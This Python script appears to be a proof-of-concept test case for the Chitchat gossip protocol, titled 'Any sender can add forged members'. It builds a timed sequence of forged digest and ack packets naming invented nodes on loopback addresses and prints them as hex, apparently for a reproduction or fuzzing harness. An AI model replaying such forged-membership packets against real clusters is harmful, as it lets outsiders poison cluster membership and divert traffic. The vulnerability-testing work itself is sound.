# Any sender can add forged members

import time

from scapy_chitchat import *

# A number is a pause in seconds.
CASE = [
    Chitchat(magic=45139, version=0)/ChitchatSynAck(digest=[
            NodeDigest(node_id='node-0', generation_id=1, ip='127.66.1.1', port=9, heartbeat=3, last_gc_version=0, max_version=0),
            NodeDigest(node_id='node-3', generation_id=2, ip='127.66.2.4', port=9, heartbeat=4, last_gc_version=0, max_version=0)]),
    0.01,  # 0.01 s later:
    Chitchat(magic=45139, version=0)/ChitchatAck(delta=[
            NodeOp(node_id='node-0', generation_id=1, ip='127.66.1.1', port=9, last_gc_version=0, from_version_excluded=0)]),
    0.15,  # 0.15 s later:
    Chitchat(magic=45139, version=1)/ChitchatSyn(digest=[
            NodeDigest(node_id='node-0', generation_id=1, ip='127.66.1.1', port=9, heartbeat=3, last_gc_version=0, max_version=0),
            NodeDigest(node_id='node-3', generation_id=3, ip='127.66.2.4', port=9, heartbeat=1, last_gc_version=0, max_version=0)], cluster_id='jobs'),
]

if __name__ == "__main__":
    for item in [item if isinstance(item, float) else bytes(item) for item in CASE]:
        if isinstance(item, float):
            time.sleep(item)
        else:
            print(item.hex(), flush=True)
